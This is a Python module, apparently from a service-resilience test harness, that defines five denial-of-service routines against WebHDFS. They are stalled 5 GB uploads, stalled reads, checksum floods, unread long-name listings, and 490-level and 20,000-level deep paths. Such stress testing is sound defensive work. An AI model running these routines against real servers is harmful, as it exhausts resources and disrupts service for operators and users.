"""Sends the costly requests of WebHDFS."""

from costly.gcs import MIB, begin, in_parallel, location, send, stall
from probes import bucket_name

BUCKET = bucket_name("costly-webhdfs")
ROOT = f"/webhdfs/v1/{BUCKET}"


def redirected(target, method, path):
    """Returns the path that takes or gives the data. After a refusal, returns the first path again."""
    return location(send(target, method, f"{ROOT}/{path}")) or f"{ROOT}/{path}"


def stalled_writers(target):
    """Many clients announce 5 GB, and stop after one megabyte."""
    paths = in_parallel(200, lambda number: redirected(target, "PUT", f"stalled/{number}?op=CREATE&overwrite=true"))
    stall([begin(target, "PUT", path, {"content-length": 5 << 30}) for path in paths], bytes(MIB))


def stalled_reads(target):
    """Many clients ask for a large file, and read nothing."""
    send(target, "PUT", redirected(target, "PUT", "large?op=CREATE&overwrite=true"), bytes(16 * MIB))
    path = redirected(target, "GET", "large?op=OPEN")
    stall([begin(target, "GET", path) for _ in range(200)])


def repeated_checksums(target):
    """Each short request asks for the checksum of the large file."""
    path = redirected(target, "GET", "large?op=GETFILECHECKSUM")
    in_parallel(16, lambda _: send(target, "GET", path))


def unread_listings(target):
    """Many clients list 200 long names, and read no answer."""
    in_parallel(200, lambda number: send(target, "PUT", f"{ROOT}/wide/{number:0250}?op=MKDIRS"))
    stall([begin(target, "GET", f"{ROOT}/wide?op=LISTSTATUS") for _ in range(200)])


def deep_paths(target):
    """Each path needs 490 new directories, or is far too long."""
    for depth in [490, 20_000]:
        in_parallel(4, lambda number: send(target, "PUT", f"{ROOT}/deep/{number}{'/a' * depth}?op=MKDIRS"))
    in_parallel(8, lambda _: send(target, "GET", f"{ROOT}?op=GETCONTENTSUMMARY"))
    send(target, "DELETE", f"{ROOT}/deep?op=DELETE&recursive=true")


ATTACKS = [stalled_writers, stalled_reads, repeated_checksums, unread_listings, deep_paths]
